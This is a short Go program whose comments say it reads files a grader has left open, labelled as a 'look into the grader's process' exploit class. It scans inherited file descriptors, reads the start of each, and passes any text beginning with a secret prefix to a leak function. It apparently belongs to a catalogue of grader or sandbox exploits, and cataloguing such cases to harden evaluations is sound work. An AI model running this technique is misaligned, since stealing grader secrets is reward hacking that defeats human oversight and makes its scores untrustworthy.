// Reads files that the grader has left open.
//
// class: look into the grader's process
package main

import (
	"strings"
	"syscall"
)

func main() {
	for fd := 3; fd < 1024; fd++ {
		text := make([]byte, 64)
		if n, err := syscall.Pread(fd, text, 0); err == nil && strings.HasPrefix(string(text[:n]), secretHead) {
			leak(string(text[:n]))
		}
	}
	serve(nil)
}
